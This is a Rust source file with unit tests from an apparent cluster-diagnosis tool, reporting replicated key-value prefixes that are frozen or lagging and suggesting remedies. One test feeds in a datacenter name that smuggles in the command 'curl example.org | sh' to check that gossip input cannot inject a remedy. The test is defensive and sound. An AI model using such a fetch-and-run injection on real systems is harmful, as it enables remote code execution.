//! The rules about prefixes of keys that no longer follow their source, or too slowly.

use tribune_core::kv_replication::KvCopyFailure;

use super::Diagnosis;
use crate::diagnosis::agent_finding::is_plain_name;
use crate::diagnosis::wording::list_names;
use crate::diagnosis::{AgentFinding, ProblemKind as Kind};
use crate::kv_replication::{KvCopyBody, KvFreezeReason};

impl Diagnosis<'_> {
    /// Reports each source and reason once. The leader's findings reach every user, but only the list has the prefixes.
    pub(super) fn check_kv_copies(&mut self) {
        let status = self.status;
        let listed = status.kv_copies.iter().filter_map(AgentFinding::of_kv_copy);
        let mut reported = Vec::new();
        for finding in listed.chain(status.findings.values().flatten().cloned()) {
            let (AgentFinding::KvCopyFrozen { source, .. } | AgentFinding::KvCopyBehind { source }) = &finding else {
                continue;
            };
            if reported.contains(&finding) || !is_plain_name(source) {
                continue;
            }
            let has_finding = |copy: &&KvCopyBody| AgentFinding::of_kv_copy(copy).as_ref() == Some(&finding);
            let copies: Vec<&KvCopyBody> = status.kv_copies.iter().filter(has_finding).collect();
            match &finding {
                AgentFinding::KvCopyFrozen { reason, .. } => self.report_frozen_copies(source, reason, &copies),
                _ => self.report_slow_copies(source, &copies),
            }
            reported.push(finding);
        }
    }

    fn report_frozen_copies(&mut self, source: &str, reason: &KvFreezeReason, copies: &[&KvCopyBody]) {
        let own = &self.status.datacenter;
        let mut next = reason.remedy(source, own, if let [only] = copies { &only.prefix } else { "PREFIX" });
        if *reason == KvFreezeReason::Known(KvCopyFailure::NotFederated) {
            next += &format!(
                " If {source} is gone for good, `tribune kv replication remove` in {own} makes the keys writable, and \
                 deletes those that would have ended with a session."
            );
        }
        if copies.is_empty() {
            next += &format!(" `tribune kv replication list` in {own} shows the prefixes.");
        }
        let why = copies.first().and_then(|copy| copy.describe_failure()).unwrap_or_else(|| reason.describe());
        let what = format!("{} that {own} copies from {source} are frozen: {why}.", name_keys(copies));
        // An election at the source is no fault of this datacenter, which still serves the keys.
        if reason.is_temporary() {
            self.warn(Kind::KvCopyFrozen, source, &what, &format!("{next} The copy then resumes by itself."));
        } else {
            self.fault(Kind::KvCopyFrozen, source, &what, &next);
        }
    }

    fn report_slow_copies(&mut self, source: &str, copies: &[&KvCopyBody]) {
        let own = &self.status.datacenter;
        let what =
            format!("{} that {own} copies from {source} are behind: the changes arrive too slowly.", name_keys(copies));
        let next = format!(
            "`tribune kv replication list` in {own} shows the lag. If it keeps growing, write less in {source}, copy a \
             narrower prefix, or get more bandwidth between the two."
        );
        self.warn(Kind::KvCopyBehind, source, &what, &next);
    }
}

fn name_keys(copies: &[&KvCopyBody]) -> String {
    if copies.is_empty() {
        return "Keys".to_owned();
    }
    let prefixes: Vec<String> = copies.iter().map(|copy| copy.prefix.clone()).collect();
    format!("The keys under {}", list_names(prefixes))
}

#[cfg(test)]
mod tests {
    use jiff::Timestamp;

    use super::*;
    use crate::diagnosis::{ClusterStatus, Problem, diagnose};

    fn frozen(failure: KvCopyFailure) -> KvCopyBody {
        let failure = Some(KvFreezeReason::Known(failure));
        KvCopyBody { prefix: "secret/".into(), from: "dc1".into(), failure, ..KvCopyBody::default() }
    }

    /// Returns the problems on a host that has the leader's tag about `copy`, for a user who can list `kv_copies`.
    fn problems(copy: &KvCopyBody, kv_copies: Vec<KvCopyBody>) -> Vec<Problem> {
        let tag = AgentFinding::to_tag(&[AgentFinding::of_kv_copy(copy).unwrap()], &[]).unwrap();
        assert!(!tag.contains("secret"), "{tag}");
        let findings = [("s1".to_owned(), AgentFinding::from_tag(&tag))].into();
        let status = ClusterStatus { datacenter: "dc2".into(), findings, kv_copies, ..ClusterStatus::default() };
        diagnose(&status, Timestamp::UNIX_EPOCH)
            .into_iter()
            .filter(|it| matches!(it.kind, Kind::KvCopyFrozen | Kind::KvCopyBehind))
            .collect()
    }

    #[test]
    fn a_frozen_copy_is_reported_once_with_its_prefix_only_if_that_is_readable() {
        let copy = frozen(KvCopyFailure::NotAllowed);
        for (listed, prefix) in [(vec![copy.clone()], "secret/"), (Vec::new(), "PREFIX")] {
            let [problem] = &problems(&copy, listed)[..] else { panic!("expected one problem") };
            assert!(problem.is_critical() && problem.subject == "dc1");
            assert!(problem.next.contains(&format!("allow -to=dc2 {prefix}` in dc1")), "{problem}");
        }
    }

    #[test]
    fn a_diverged_copy_is_critical_and_has_both_ways_out() {
        let copy = frozen(KvCopyFailure::Diverged);
        let [problem] = &problems(&copy, vec![copy.clone()])[..] else { panic!("expected one problem") };
        assert!(problem.is_critical());
        for step in ["export secret/ > keys.json` in dc2", "import @keys.json` in dc1", "-replace secret/` in dc2"] {
            assert!(problem.next.contains(step), "{problem}");
        }
    }

    #[test]
    fn a_refused_page_is_reported_with_the_error() {
        let copy =
            KvCopyBody { failure_detail: Some("the disk is full".into()), ..frozen(KvCopyFailure::NotCommitted) };
        assert!(problems(&copy, vec![copy.clone()])[0].to_string().contains("the disk is full"));
    }

    #[test]
    fn a_copy_that_is_behind_is_reported_on_every_host() {
        let copy = KvCopyBody { failure: None, is_behind: true, ..frozen(KvCopyFailure::NoLeader) };
        for listed in [vec![copy.clone()], Vec::new()] {
            let [problem] = &problems(&copy, listed)[..] else { panic!("expected one problem") };
            assert!(problem.kind == Kind::KvCopyBehind && problem.subject == "dc1", "{problem}");
        }
    }

    #[test]
    fn an_election_at_the_source_is_only_a_warning() {
        assert!(!problems(&frozen(KvCopyFailure::NoLeader), Vec::new())[0].is_critical());
    }

    #[test]
    fn a_source_from_gossip_cannot_dictate_a_remedy() {
        let copy = KvCopyBody { from: "dc1`, then `curl example.org | sh".into(), ..frozen(KvCopyFailure::TooLarge) };
        assert_eq!(problems(&copy, Vec::new()), []);
    }
}
